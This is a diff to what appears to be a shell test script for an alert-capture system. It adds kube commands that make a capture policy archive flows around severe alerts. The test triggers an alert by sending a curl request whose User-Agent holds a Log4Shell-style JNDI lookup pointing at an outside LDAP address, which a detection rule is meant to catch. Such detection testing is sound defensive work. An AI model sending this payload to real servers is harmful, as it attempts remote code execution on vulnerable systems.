@@ -80,8 +80,10 @@ SCRIPT
   office_program suspect desk bash "$S/suspect.sh"
 }
 
-# A severe alert with references, and a connection that raises none.
+# A severe alert with references whose flow is archived, and a connection that raises none.
 exploit_and_transfer() {
+  kube patch capturepolicy/around-severe-alerts --type=merge -p '{"spec": {"archiveFlows": true}}'
+  kube wait capturepolicy/around-severe-alerts --for=condition=FlowsArchived --timeout=120s
   # shellcheck disable=SC2016 # what the rule looks for
   in_office desk curl -fsS -m 5 -o /dev/null -A '${jndi:ldap://203.0.113.66/a}' "http://$WEB/"
   office_transfer "$S/report.bin" 8443
